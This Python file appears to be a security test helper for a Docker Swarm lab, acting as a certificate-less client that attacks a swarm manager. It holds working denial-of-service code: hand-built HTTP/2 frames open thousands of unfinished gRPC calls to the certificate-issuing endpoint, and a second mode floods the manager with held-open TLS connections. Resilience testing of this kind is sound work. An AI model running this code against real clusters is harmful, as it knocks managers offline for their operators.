"""A client without a certificate that attacks a manager.

Usage: ``python -m support.security.stranger ATTACK ADDRESS COUNT``.

It prints ``ready`` when the attack is in full force, and keeps it up until standard input is
closed.
"""

from __future__ import annotations

import contextlib
import socket
import ssl
import subprocess
import sys
import time
from collections.abc import Iterator
from pathlib import Path

from support.lab.cluster import Cluster
from swarm.contract import MANAGER_PORT

PREFACE = b"PRI * HTTP/2.0\r\n\r\nSM\r\n\r\n" + bytes.fromhex("000000040000000000")
PING = bytes.fromhex("000008060000000000") + bytes(8)
CALLS_PER_CONNECTION = 16_000
CALLS_PER_SECOND = 4000
BATCH = 200
MAX_CONNECTIONS = 30


def connect(address: str) -> ssl.SSLSocket:
    """Open a connection with HTTP/2."""
    context = ssl.SSLContext(ssl.PROTOCOL_TLS_CLIENT)
    context.check_hostname, context.verify_mode = False, ssl.CERT_NONE
    context.set_alpn_protocols(["h2"])
    client = context.wrap_socket(socket.create_connection((address, MANAGER_PORT), timeout=10))
    client.sendall(PREFACE)
    return client


def header(stream: int) -> bytes:
    """Return the frame that begins a call, and nothing that would end its request."""
    path = b"/docker.swarmkit.v1.NodeCA/IssueNodeCertificate"
    fields = b"\x83\x86\x04" + bytes((len(path),)) + path + b"\x01\x08swarm-ca"
    fields += b"\x0f\x10\x10application/grpc\x00\x02te\x08trailers"
    return len(fields).to_bytes(3, "big") + b"\x01\x04" + stream.to_bytes(4, "big") + fields


def begin_calls(address: str, count: int) -> list[ssl.SSLSocket]:
    """Begin calls and never send their requests, until the manager refuses more."""
    clients = []
    while count > 0 and len(clients) < MAX_CONNECTIONS:
        clients.append(client := connect(address))
        for first in range(1, 2 * CALLS_PER_CONNECTION, 2 * BATCH):
            refused = _begin_batch(client, first)
            count -= BATCH - refused
            if refused >= BATCH or count <= 0:
                break
    return clients


def _begin_batch(client: ssl.SSLSocket, first: int) -> int:
    """Begin calls on a connection; return how many the manager has refused meanwhile."""
    refused, received = set(), b""
    with contextlib.suppress(OSError):
        client.sendall(b"".join(map(header, range(first, first + 2 * BATCH, 2))))
        time.sleep(BATCH / CALLS_PER_SECOND)  # it drops calls that come faster than it begins them
        client.sendall(PING)
        while data := client.recv(65536):
            received += data
            while len(received) >= 9 and len(received) >= (end := 9 + int.from_bytes(received[:3])):
                if received[3:5] == b"\x06\x01":  # the answer to the ping
                    return len(refused)
                if received[3] in {1, 3}:  # HEADERS, RST_STREAM
                    refused.add(received[5:9])
                received = received[end:]
    return BATCH


def open_connections(address: str, count: int) -> list[ssl.SSLSocket]:
    """Open connections and keep them."""
    clients = []
    for _ in range(count):
        with contextlib.suppress(OSError):
            clients.append(connect(address))
    return clients


@contextlib.contextmanager
def attack(cluster: Cluster, host: str, name: str, count: int) -> Iterator[None]:
    """Attack the manager m1 from a host while the block runs."""
    address = cluster.lab.state.require("m1").address
    words = (sys.executable, "-m", "support.security.stranger", name, address, str(count))
    argv, environment = cluster.lab.argv(host, words)
    environment["PYTHONPATH"] = str(Path(__file__).parents[2])
    with subprocess.Popen(
        argv, env=environment, stdin=subprocess.PIPE, stdout=subprocess.PIPE, text=True
    ) as process:
        assert process.stdout is not None
        assert process.stdout.readline() == "ready\n"
        yield
        process.communicate("")


if __name__ == "__main__":
    attacks = {"calls": begin_calls, "connections": open_connections}
    kept = attacks[sys.argv[1]](sys.argv[2], int(sys.argv[3]))
    sys.stdout.write("ready\n")
    sys.stdout.flush()
    sys.stdin.read()
